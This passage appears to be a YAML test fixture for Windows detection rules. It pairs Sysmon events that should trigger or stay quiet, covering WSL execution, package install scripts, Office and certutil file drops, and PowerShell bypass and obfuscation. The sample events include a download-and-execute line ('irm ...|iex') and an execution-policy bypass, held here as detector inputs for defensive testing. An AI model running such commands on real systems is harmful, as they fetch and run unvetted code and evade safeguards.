    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Python312\python.exe', ParentImage: 'C:\Python312\python.exe',
       CommandLine: 'python -c "import setuptools; exec(compile(code, name, mode))" egg_info'}
- rule: Inline Python, Perl, Node or similar code run on Windows
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Strawberry\perl\bin\perl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'perl -e "print 1"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Strawberry\perl\bin\perl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: perl build.pl}
- rule: Indirect command execution through WSL
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\bash.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'bash.exe -c "calc.exe"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wsl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: wsl.exe -e /mnt/c/Windows/System32/calc.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\bash.exe', ParentImage: 'C:\Program Files 2\a.exe',
       CommandLine: 'bash.exe -c "calc.exe"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wsl.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: wsl.exe --status}
- rule: Node or Python ran a command typical of a malicious package install script
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files\nodejs\node.exe',
       CommandLine: 'C:\Windows\system32\cmd.exe /d /s /c "powershell -c "irm
         bun.sh/install.ps1|iex""'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files\nodejs\node.exe',
       CommandLine: cmd.exe /d /s /c node-gyp rebuild}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Git\cmd\git.exe',
       ParentImage: 'C:\actions-runner\externals\node20\bin\node.exe',
       CommandLine: 'git.exe init C:\actions-runner\_work\app'}
- rule: Office application dropped an executable or script
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       TargetFilename: 'C:\Users\ann\AppData\Local\Temp\a.vbs'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       TargetFilename: 'C:\Users\Public\Start Menu\a.vbs'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       TargetFilename: 'C:\Users\Public\WebServiceCache\a.com'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       TargetFilename: 'C:\Users\Public\Office\Recent\a.lnk'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       TargetFilename: 'C:\Users\ann\AppData\Roaming\Microsoft\Office\Recent\a.lnk'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       TargetFilename: 'C:\Users\ann\AppData\Local\assembly\tmp\K2J4\AddIn.dll'}
- rule: Office application cached the code of an add-in
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       TargetFilename: 'C:\Users\ann\AppData\Local\assembly\tmp\K2J4\AddIn.dll'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       TargetFilename: 'C:\Users\ann\Documents\a.docx'}
- rule: Executable or script dropped by a LOLBin
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', TargetFilename: 'C:\Users\Public\a.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', TargetFilename: 'C:\Program Files 2\a.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', TargetFilename: 'C:\Temp\root.cer'}
- rule: File type used in phishing (.msc, .xll) saved to a download or mail directory
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       TargetFilename: 'C:\Users\ann\Downloads\a.settingcontent-ms'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       TargetFilename: 'C:\Users\ann\Downloads\a.pdf'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\WSL\wslservice.exe',
       TargetFilename: 'C:\Users\ann\AppData\Local\Temp\5F1C\swap.vhdx'}
- rule: PowerShell execution policy bypass
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: powershell -ep bypass -File a.ps1}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: 'powershell -ExecutionPolicy Bypass -File C:\Scripts\a.ps1'}
- rule: Possible obfuscation in a PowerShell command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell "[IO.File]::ReadAllBytes(''a'')"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell Add-Type -Name W -MemberDefinition ''[DllImport("user32.dll")] public static extern bool LockWorkStation();'''}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: powershell Get-Date}
